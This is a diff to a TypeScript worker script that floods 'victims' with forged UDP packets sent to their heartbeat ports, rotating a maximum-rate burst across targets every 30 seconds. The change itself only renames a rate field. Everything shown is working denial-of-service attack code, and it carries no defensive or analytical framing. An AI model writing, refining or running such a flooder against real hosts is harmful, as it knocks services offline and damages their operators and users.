@@ -15,14 +15,14 @@ export interface Attack {
   readonly victims: readonly Victim[]
   readonly packetsASecond: number
   /** At one of them, each in its turn. */
-  readonly mostPacketsASecond: number
+  readonly maxPacketsASecond: number
 }
 
 const TICK_MS = 10
 const TURN_MS = 30_000
 const IDLE_CONNECTIONS = 50
 
-const { victims, packetsASecond, mostPacketsASecond } = workerData as Attack
+const { victims, packetsASecond, maxPacketsASecond } = workerData as Attack
 const socket = createSocket('udp4')
 socket.on('error', () => undefined)
 
@@ -36,7 +36,7 @@ setInterval(() => {
   sentUntilMs = nowMs
   const inTurn = Math.floor((nowMs - startedMs) / TURN_MS) % victims.length
   for (const [index, { host, heartbeatPorts, forged }] of victims.entries()) {
-    const packets = Math.round(seconds * (index === inTurn ? mostPacketsASecond : packetsASecond))
+    const packets = Math.round(seconds * (index === inTurn ? maxPacketsASecond : packetsASecond))
     for (let packet = 0; packet < packets; packet++) socket.send(forged, heartbeatPorts[packet % heartbeatPorts.length], host)
     sent += packets
   }
